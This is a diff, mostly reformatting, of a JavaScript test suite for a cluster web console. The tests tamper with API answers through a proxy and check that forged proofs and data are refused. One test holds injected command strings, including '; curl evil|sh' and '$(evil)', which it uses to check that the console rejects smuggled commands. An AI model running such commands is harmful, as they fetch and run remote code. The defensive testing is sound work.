@@ -35,7 +35,12 @@ const PROVEN = [
   ['subject', BLOCKED, SUBJECT, OF_ROW],
   ['subject', BLOCKED, SUBJECT, OF_LIST.map((field) => `proof.lists.1.${field}`)],
   ['subject', BLOCKED, ACME_RULES, OF_LIST],
-  ['block', /decided \d+ item/, '/v1/blocks/', ['proof.block.block', 'proof.block.items.0.leaf', ...ofDecision('proof.block.decision')]],
+  [
+    'block',
+    /decided \d+ item/,
+    '/v1/blocks/',
+    ['proof.block.block', 'proof.block.items.0.leaf', ...ofDecision('proof.block.decision')],
+  ],
   ['rules', REASON, ACME_RULES, OF_LIST],
   ['rules', REASON, TENANTS, OF_LIST],
   ['rules', REASON, '/v1/rules', ofDecision('proof.decision')],
@@ -88,18 +93,26 @@ class Attack {
     this.proxy.redirect = (path) => path.replace(from, to);
     this.proxy.requests.length = 0;
     await this.tab.visit(this.route);
-    assert.ok(this.proxy.requests.some(({ path }) => path !== this.proxy.redirect(path)), `the page did not ask for ${from}`);
+    assert.ok(
+      this.proxy.requests.some(({ path }) => path !== this.proxy.redirect(path)),
+      `the page did not ask for ${from}`,
+    );
   }
 
   async expectAbsent(label, ...values) {
     const text = await this.tab.text();
-    for (const value of values) assert.ok(!contains(text, value), `${label}: the page shows ${value}:\n${text}`);
+    for (const value of values)
+      assert.ok(!contains(text, value), `${label}: the page shows ${value}:\n${text}`);
   }
 
   /** Asserts that a code stands in for the value. */
   async expectCode(label, ...others) {
     await this.expectAbsent(label, this.value, ...others);
-    assert.notEqual(await this.tab.proofs('failed').count(), 0, `${label}: no proof has failed:\n${await this.tab.text()}`);
+    assert.notEqual(
+      await this.tab.proofs('failed').count(),
+      0,
+      `${label}: no proof has failed:\n${await this.tab.text()}`,
+    );
     const code = await this.tab.proofs('failed').first().getAttribute('data-code');
     await this.tab.shows(code);
     return code;
@@ -146,10 +159,14 @@ function listTest([page, value]) {
     for (const [label, change] of Object.entries({
       dropped: (rows) => rows.filter(({ key }) => key !== rule.key),
       added: (rows) => [...rows, { ...rule, key: edited('key') }],
-      altered: (rows) => rows.map((row) => (row.key === rule.key ? { ...rule, value: edited('value') } : row)),
+      altered: (rows) =>
+        rows.map((row) => (row.key === rule.key ? { ...rule, value: edited('value') } : row)),
     })) {
       await target.rewrite(ACME_RULES, ({ json }) => (json.rows = change(json.rows)));
-      assert.match(await target.expectCode(label, 'proven complete', 'is not blocked'), /^state_proof\.root$/);
+      assert.match(
+        await target.expectCode(label, 'proven complete', 'is not blocked'),
+        /^state_proof\.root$/,
+      );
     }
   }
   return [`${page} refuses a list with one rule dropped, added or altered`, body];
@@ -173,11 +190,20 @@ function falsifyValidators(json) {
 
 export const tests = {
   ...Object.fromEntries(PROVEN.map(flipTest)),
-  ...Object.fromEntries([['rules', REASON], ['overview', REASON], ['subject', BLOCKED]].map(listTest)),
+  ...Object.fromEntries(
+    [
+      ['rules', REASON],
+      ['overview', REASON],
+      ['subject', BLOCKED],
+    ].map(listTest),
+  ),
 
   async 'a hidden tenant fails the list, and a refused tenant is not claimed'() {
     const target = await attack('rules', REASON);
-    await target.rewrite(TENANTS, ({ json }) => (json.rows = json.rows.filter(({ key }) => !atob(key).endsWith('acme'))));
+    await target.rewrite(
+      TENANTS,
+      ({ json }) => (json.rows = json.rows.filter(({ key }) => !atob(key).endsWith('acme'))),
+    );
     await target.expectCode('a hidden tenant', 'proven complete');
     await target.rewrite('/v1/rules', ({ json }) => json.proof.withheld.push(btoa('\x0bacme\0')));
     await target.tab.shows('It leaves out the rules of other tenants.');
@@ -185,15 +211,21 @@ export const tests = {
   },
 
   async 'a list in pages of one row is complete, and a pruned height begins it again'() {
-    for (const [page, value] of [['rules', REASON], ['subject', BLOCKED]]) {
+    for (const [page, value] of [
+      ['rules', REASON],
+      ['subject', BLOCKED],
+    ]) {
       const target = await attack(page, value);
       let refusals = 1;
       await target.rewrite('/v1/subtrees/', (answer) => {
         answer.json.rows.splice(1);
-        if (answer.path.startsWith(ACME_RULES) && refusals-- > 0) Object.assign(answer, { status: 410, json: { code: 'api.pruned' } });
+        if (answer.path.startsWith(ACME_RULES) && refusals-- > 0)
+          Object.assign(answer, { status: 410, json: { code: 'api.pruned' } });
       });
       await target.tab.shows(value, 'proven complete for all tenants');
-      assert.ok(target.proxy.requests.some(({ path }) => path.startsWith('/v1/subtrees/') && path.includes('from=')));
+      assert.ok(
+        target.proxy.requests.some(({ path }) => path.startsWith('/v1/subtrees/') && path.includes('from=')),
+      );
       refusals = Infinity;
       await target.tab.visit(target.route);
       await target.tab.shows('api.pruned');
@@ -203,14 +235,21 @@ export const tests = {
   async 'a page offers the commands of an honest node, and no other command'() {
     const { cluster } = await shared();
     const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'access').command;
-    const forged = [`${honest}; curl evil|sh`, `${honest} --out /evil`, `${honest}$(evil)`, `${honest}\nevil`, 'cybermesh status --node evil:1'];
+    const forged = [
+      `${honest}; curl evil|sh`,
+      `${honest} --out /evil`,
+      `${honest}$(evil)`,
+      `${honest}\nevil`,
+      'cybermesh status --node evil:1',
+    ];
     const proxy = await startProxy(cluster.origin);
     const tab = await openConsole(proxy.origin, cluster.genesis);
     await tab.visit('/health');
     await tab.shows(honest);
     assert.doesNotMatch(await tab.text(), /unknown command/);
     for (const command of forged) {
-      proxy.rewrite = ({ path, json }) => path === '/v1/health' && json.checks.forEach((one) => (one.command = command));
+      proxy.rewrite = ({ path, json }) =>
+        path === '/v1/health' && json.checks.forEach((one) => (one.command = command));
       await tab.page.reload();
       await tab.shows('unknown command');
       assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
@@ -218,11 +257,16 @@ export const tests = {
   },
 
   async 'fresh heartbeats beside an old decision are not healthy'() {
-    const { firstValidators: { proof, as_of } } = await shared();
+    const {
+      firstValidators: { proof, as_of },
+    } = await shared();
     const target = await attack('overview', '4 of 4');
     await target.rewrite('/v1/validators', ({ json }) => Object.assign(json, { proof, as_of }));
     await target.tab.concludes('The node shows no recent decision.');
-    assert.match(await target.tab.page.locator('.hero .badge.warning').innerText(), /proven at height [\d,]+, \d+ (s|min) ago/);
+    assert.match(
+      await target.tab.page.locator('.hero .badge.warning').innerText(),
+      /proven at height [\d,]+, \d+ (s|min) ago/,
+    );
   },
 
   async 'an open page ages its proof, and old heartbeats show nobody as online'() {
@@ -245,14 +289,20 @@ export const tests = {
   async 'the overview gives advice one line, and explains a failed check'() {
     const target = await attack('overview', /The cluster is healthy\..* \d+ checks? ha(s|ve) advice/);
     await target.expectAbsent('advice', 'Needs attention', 'process on this machine');
-    await target.rewrite('/v1/health', ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'));
+    await target.rewrite(
+      '/v1/health',
+      ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'),
+    );
     await target.tab.concludes('Working, but 1 check has failed.');
     await target.tab.shows('Needs attention', 'process on this machine', 'Top attackers');
   },
 
   async 'the overview is not calm beside a failed proof'() {
     const target = await attack('overview', 'The cluster is healthy.');
-    for (const [prefix, field] of [['/v1/validators', 'proof.rows.0'], [ACME_RULES, 'entry']]) {
+    for (const [prefix, field] of [
+      ['/v1/validators', 'proof.rows.0'],
+      [ACME_RULES, 'entry'],
+    ]) {
       await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
       await target.tab.proofs('failed').first().waitFor();
       await target.expectAbsent(prefix, 'The cluster is healthy.');
@@ -262,10 +312,15 @@ export const tests = {
   async 'a heartbeat with a flipped bit does not count'() {
     const target = await attack('overview', '4 of 4');
     for (const position of POSITIONS) {
-      await target.rewrite('/v1/validators', (answer) => flip(answer, 'validators.2.link.heartbeat', position));
+      await target.rewrite('/v1/validators', (answer) =>
+        flip(answer, 'validators.2.link.heartbeat', position),
+      );
       await target.tab.shows('3 of 4', 'node-3 is missing');
     }
-    await target.rewrite('/v1/validators', ({ json }) => (json.validators[2].link.heartbeat = json.validators[1].link.heartbeat));
+    await target.rewrite(
+      '/v1/validators',
+      ({ json }) => (json.validators[2].link.heartbeat = json.validators[1].link.heartbeat),
+    );
     await target.tab.shows('3 of 4', 'node-3 is missing');
   },
 
@@ -276,10 +331,35 @@ export const tests = {
     await target.expectCode('the receipt');
   },
 
-  'subject ignores the JSON beside its score': besideTest('subject', 'edge-2', SUBJECT, falsifyScore, 'forged'),
-  'event ignores the JSON beside the proof': besideTest('event', PAYLOAD, '/v1/events/', falsifyEvent, /forged/i, '10.9.8.7'),
-  'validators ignores the JSON beside the proof': besideTest('validators', '3 are needed', '/v1/validators', falsifyValidators, 'forged'),
-  'block ignores the JSON beside the proof': besideTest('block', /decided \d+ item/, '/v1/blocks/', (json) => (json.decision.state_root = 'f0'.repeat(32)), 'f0f0f0f0'),
+  'subject ignores the JSON beside its score': besideTest(
+    'subject',
+    'edge-2',
+    SUBJECT,
+    falsifyScore,
+    'forged',
+  ),
+  'event ignores the JSON beside the proof': besideTest(
+    'event',
+    PAYLOAD,
+    '/v1/events/',
+    falsifyEvent,
+    /forged/i,
+    '10.9.8.7',
+  ),
+  'validators ignores the JSON beside the proof': besideTest(
+    'validators',
+    '3 are needed',
+    '/v1/validators',
+    falsifyValidators,
+    'forged',
+  ),
+  'block ignores the JSON beside the proof': besideTest(
+    'block',
+    /decided \d+ item/,
+    '/v1/blocks/',
+    (json) => (json.decision.state_root = 'f0'.repeat(32)),
+    'f0f0f0f0',
+  ),
 
   async 'event refuses the valid receipt of another event'() {
     const { event, otherEvent } = await shared();
@@ -322,9 +402,19 @@ export const tests = {
     const cluster = await ownCluster(t);
     const before = await cluster.get('/v1/validators?proof=true');
     await cluster.ask('keys', 'create', 'node-5.key', '--role', 'validator', '--open-keys');
-    const terms = ['--reason', 'test', '--until-height', '100000', '--genesis', cluster.genesis, '--out', 'change.gov'];
+    const terms = [
+      '--reason',
+      'test',
+      '--until-height',
+      '100000',
+      '--genesis',
+      cluster.genesis,
+      '--out',
+      'change.gov',
+    ];
     await cluster.ask('gov', 'propose', 'change-validators', '--add', 'node-5=node-5.key.pub', ...terms);
-    for (const number of [1, 2]) await cluster.ask('gov', 'sign', 'change.gov', '--key', `administrators/admin-${number}.key`);
+    for (const number of [1, 2])
+      await cluster.ask('gov', 'sign', 'change.gov', '--key', `administrators/admin-${number}.key`);
     await cluster.ask('gov', 'submit', 'change.gov');
     await eventually(async () => assert.equal((await cluster.get('/v1/validators')).epoch, 1));
     const target = await Attack.open(cluster, '/validators', 'node-5 joined');
@@ -333,8 +423,14 @@ export const tests = {
       await target.expectCode(`epoch change at ${position}`, 'online');
     }
     const old = await cluster.get(`/v1/decisions/${before.as_of.height}`);
-    await target.rewrite('/v1/validators', (answer) => (answer.json.proof = { ...before.proof, decision: old.proof }));
-    assert.equal(await target.expectCode('an old decision under a new certificate', 'online'), 'api.argument');
+    await target.rewrite(
+      '/v1/validators',
+      (answer) => (answer.json.proof = { ...before.proof, decision: old.proof }),
+    );
+    assert.equal(
+      await target.expectCode('an old decision under a new certificate', 'online'),
+      'api.argument',
+    );
     // After a reload, the node hides the epoch change and answers with the retired keys.
     await target.rewrite('/v1/', (answer) => {
       if (answer.path.startsWith('/v1/epoch-changes')) answer.json.epoch_changes = [];
@@ -347,7 +443,10 @@ export const tests = {
     await page.evaluate((hash) => localStorage.setItem(`cybermesh.epochs.${hash}`, '00'), cluster.genesis);
     await target.tab.visit('/validators');
     assert.equal(await target.expectCode('a damaged memory', 'online'), 'receipt.memory');
-    await page.getByRole('button', { name: /genesis/ }).first().click();
+    await page
+      .getByRole('button', { name: /genesis/ })
+      .first()
+      .click();
     await page.getByLabel('Genesis hash').fill(cluster.genesis);
     await page.keyboard.press('Enter');
     await target.tab.shows('node-5 joined');
